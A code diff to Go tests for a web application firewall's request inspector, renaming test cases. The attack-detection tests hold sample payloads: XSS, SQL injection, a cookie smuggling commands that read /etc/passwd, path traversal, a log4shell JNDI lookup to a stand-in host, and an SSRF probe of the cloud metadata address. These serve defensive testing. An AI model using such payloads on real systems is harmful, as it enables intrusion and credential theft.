@@ -106,12 +106,12 @@ func TestInspect_ArgumentLimit(t *testing.T) {
 		sent  testRequest
 		block bool
 	}{
-		"a query":            {testRequest{uri: "/?" + many}, true},
-		"a form":             {testRequest{method: "POST", uri: "/", contentType: form, body: many}, true},
-		"both":               {testRequest{method: "POST", uri: "/?" + many, contentType: form, body: many}, true},
-		"a query, with json": {testRequest{method: "POST", uri: "/?" + many, contentType: "application/json", body: `{"a":1}`}, true},
-		"a long list":        {testRequest{method: "POST", uri: "/", contentType: "application/json", body: "[" + strings.Repeat("1,", 1100) + "1]"}, false},
-		"a large form":       {testRequest{method: "POST", uri: "/", contentType: form, body: strings.Repeat("a=1&", 900)}, false},
+		"a query":          {testRequest{uri: "/?" + many}, true},
+		"a form":           {testRequest{method: "POST", uri: "/", contentType: form, body: many}, true},
+		"both":             {testRequest{method: "POST", uri: "/?" + many, contentType: form, body: many}, true},
+		"query, with json": {testRequest{method: "POST", uri: "/?" + many, contentType: "application/json", body: `{"a":1}`}, true},
+		"long list":        {testRequest{method: "POST", uri: "/", contentType: "application/json", body: "[" + strings.Repeat("1,", 1100) + "1]"}, false},
+		"large form":       {testRequest{method: "POST", uri: "/", contentType: form, body: strings.Repeat("a=1&", 900)}, false},
 	} {
 		t.Run(name, func(t *testing.T) {
 			d := e.Inspect(t.Context(), test.sent.input(fleet.ModeBlock))
@@ -187,12 +187,12 @@ func TestEvent_Fields(t *testing.T) {
 func TestInspect_BenignRequests(t *testing.T) {
 	multipart := "--b\r\nContent-Disposition: form-data; name=\"doc\"; filename=\"report.pdf\"\r\nContent-Type: application/pdf\r\n\r\n%PDF\r\n--b--\r\n"
 	for name, s := range map[string]testRequest{
-		"a page":              {uri: "/blogs/123/index.php?q=hello+world&page=2"},
-		"a json post":         {method: "POST", uri: "/api/v1/orders", contentType: "application/json", body: `{"user":"bob","items":[{"id":1,"name":"blue shirt"}],"note":"leave at the door"}`},
-		"a login":             {method: "POST", uri: "/login", contentType: form, body: "user=bob&password=S3cr%26t%21&token=eyJhbGciOi"},
-		"an upload":           {method: "POST", uri: "/upload", contentType: "multipart/form-data; boundary=b", body: multipart},
-		"an api delete":       {method: "DELETE", uri: "/api/v1/orders/7"},
-		"a beacon":            {method: "POST", uri: "/beacon", contentType: "text/plain", body: `{"event":"click","x":12}`},
+		"page":                {uri: "/blogs/123/index.php?q=hello+world&page=2"},
+		"json post":           {method: "POST", uri: "/api/v1/orders", contentType: "application/json", body: `{"user":"bob","items":[{"id":1,"name":"blue shirt"}],"note":"leave at the door"}`},
+		"login":               {method: "POST", uri: "/login", contentType: form, body: "user=bob&password=S3cr%26t%21&token=eyJhbGciOi"},
+		"upload":              {method: "POST", uri: "/upload", contentType: "multipart/form-data; boundary=b", body: multipart},
+		"api delete":          {method: "DELETE", uri: "/api/v1/orders/7"},
+		"beacon":              {method: "POST", uri: "/beacon", contentType: "text/plain", body: `{"event":"click","x":12}`},
 		"with a referer":      {uri: "/", headers: map[string]string{"Referer": "https://www.example.org/search?q=shirts"}},
 		"with a session":      {uri: "/", headers: map[string]string{"Cookie": "SID=8f14e45fceea167a5a36dedd4bea2543; theme=dark"}},
 		"with a bearer token": {uri: "/", headers: map[string]string{"Authorization": "Bearer eyJhbGciOiJIUzI1NiJ9.e30.abc"}},
@@ -213,11 +213,11 @@ func TestInspect_AttackTypesAndPoints(t *testing.T) {
 		"xss in a form":                {testRequest{method: "POST", uri: "/", contentType: form, body: "c=" + url.QueryEscape("<script>alert(1)</script>")}, fleet.AttackXSS, "post.form_urlencoded.c"},
 		"sqli in json":                 {testRequest{method: "POST", uri: "/", contentType: "application/json", body: `{"a":{"b":["x","1' or '1'='1"]}}`}, fleet.AttackSQLi, "post.json_doc.hash.a.hash.b.array.1"},
 		"sqli in json labeled as text": {testRequest{method: "POST", uri: "/", contentType: "text/plain", body: `{"a":"1' or '1'='1' -- "}`}, fleet.AttackSQLi, "post.json_doc.hash.a"},
-		"a command in a cookie":        {testRequest{uri: "/", headers: map[string]string{"Cookie": "lang=;cat /etc/passwd; x=$(cat /etc/passwd)"}}, fleet.AttackPTrav, ""},
+		"command in a cookie":          {testRequest{uri: "/", headers: map[string]string{"Cookie": "lang=;cat /etc/passwd; x=$(cat /etc/passwd)"}}, fleet.AttackPTrav, ""},
 		"path traversal":               {testRequest{uri: "/?file=../../../../etc/passwd"}, fleet.AttackPTrav, "get.file"},
 		"path traversal in the path":   {testRequest{uri: "/static/..%2f..%2f..%2fetc/passwd"}, fleet.AttackPTrav, "uri"},
 		"log4shell in a header":        {testRequest{uri: "/", headers: map[string]string{"X-Api-Version": "${jndi:ldap://evil.example/a}"}}, fleet.AttackRCE, "header.X-API-VERSION"},
-		"a scanner":                    {testRequest{uri: "/", headers: map[string]string{"User-Agent": "sqlmap/1.5"}}, fleet.AttackScanner, "header.USER-AGENT"},
+		"scanner":                      {testRequest{uri: "/", headers: map[string]string{"User-Agent": "sqlmap/1.5"}}, fleet.AttackScanner, "header.USER-AGENT"},
 		"ssrf":                         {testRequest{uri: "/?u=http://169.254.169.254/latest/meta-data/"}, fleet.AttackSSRF, "get.u"},
 		"broken json":                  {testRequest{method: "POST", uri: "/", contentType: "application/json", body: `{"a":`}, fleet.AttackProtocol, ""},
 	} {
